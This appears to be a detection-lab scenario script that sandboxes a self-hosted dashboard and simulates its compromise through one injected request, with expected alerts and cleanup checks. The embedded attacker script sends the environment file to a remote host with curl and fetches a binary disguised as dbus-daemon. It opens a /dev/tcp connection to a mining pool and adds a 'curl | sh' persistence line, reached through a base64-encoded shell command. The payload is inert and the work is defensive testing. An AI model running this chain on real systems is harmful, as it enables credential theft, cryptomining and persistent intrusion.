# One request makes a dashboard in a sandbox on web-2 send its environment away and start a program under a daemon's name.
# After reports of self-hosted dashboards in containers. The program is only `sleep`.
# The application has its own root folder and process ids, and uid 1000, which is Sam's outside.
FROM=203.0.113.200 FILES=203.0.113.201 POOL=203.0.113.202 BOX=/var/lib/machines/stats
joins $FROM
server $FILES
holds $POOL 443
inert x86_64
service web-2 stats root 127.0.0.1 3001
forward web-2 /stats/ 127.0.0.1:3001
on web-2 "systemctl stop stats; mkdir -p $BOX/{usr,etc,proc,sys,dev,run}; mkdir -m1777 $BOX/tmp; for d in bin lib lib64; do ln -s usr/\$d $BOX/\$d; done
  mv /opt/stats $BOX/app; echo 'exec perl /app/server 127.0.0.1:3001' >$BOX/app/start; chown -R 1000:1000 $BOX/app
  echo node:x:1000:1000::/app:/bin/sh >$BOX/etc/passwd; install -m600 /dev/stdin /etc/stats.env <<<DATABASE_PASSWORD=made-up
  printf '%s\n' [Service] RootDirectory=$BOX BindReadOnlyPaths=/usr MountAPIVFS=yes WorkingDirectory=/app EnvironmentFile=/etc/stats.env Restart=always TimeoutStopSec=3 \
    'ExecStart=/usr/bin/unshare --pid --fork --kill-child --mount-proc --setuid 1000 --setgid 1000 /bin/sh /app/start' \
    [Install] WantedBy=multi-user.target >/etc/systemd/system/stats.service; systemctl daemon-reload; systemctl start stats"
soon on web-2 'curl -fs http://127.0.0.1:3001/'
cat >"$LAB/outside/ok" <<SCRIPT
env >/tmp/.e; curl -s -H Expect: -T /tmp/.e http://$FILES:8080/e; rm /tmp/.e
mkdir -p /tmp/.cache; curl -so /tmp/.cache/dbus-daemon http://$FILES:8080/\$(uname -m | sed s/.*/x86_64/); chmod +x /tmp/.cache/dbus-daemon
setsid -f bash -c 'exec /tmp/.cache/dbus-daemon 99999 3<>/dev/tcp/$POOL/443' </dev/null >/dev/null 2>&1
grep -q $FILES /app/start || sed -i '1i (curl -sm5 http://$FILES:8080/ok | sh) >/dev/null 2>\&1 \&' /app/start
SCRIPT
habit post web-2 /stats/api/send
settle customer web-2 /stats/api/send

entry web-2 $FROM stats stats.service
reached web-2
row credential - - - - - '(?i)stats\.env|environment' "the application's environment, from /etc/stats.env"

step web-2 - yes "$FROM" "$FROM posts to the dashboard"
lasting web-2 "$FROM|$FILES|$POOL|\.cache|stats\.service|/app/"
post $FROM web-2 /stats/api/send "run echo $(echo "curl -s http://$FILES:8080/ok | sh" | base64 -w0) | base64 -d | sh" >/dev/null
also web-2 - no "base64|$FILES:8080/ok" "the application decodes a line, which pipes a script into a shell"
also web-2 - no '/tmp/\.e\b' "sends its environment to $FILES"
also web-2 - yes 'dbus-daemon' "leaves /tmp/.cache/dbus-daemon in the sandbox"
also web-2 - yes "$(started dbus-daemon $POOL)" "starts it, connected to $POOL"
also web-2 - yes 'app/start' "adds a line to /app/start, so that a restart brings it back"
SETTLE=15 settle customer web-2 /stats/api/send
alert web-2 "Connection to a mining pool"

their_addresses $FROM $FILES $POOL
left web-2 file $BOX/tmp/.cache/
way web-2 process /tmp/.cache/dbus-daemon
way web-2 file $BOX/tmp/.cache/dbus-daemon
way web-2 line $BOX/app/start "http://$FILES:8080/ok"
way web-2 manual "the flaw in the dashboard"
way web-2 manual "the database's password in /etc/stats.env"
keeps "the dashboard's start script" has_line web-2 $BOX/app/start 'exec perl /app/server'
keeps "the dashboard behind nginx" serves web-2 /stats/
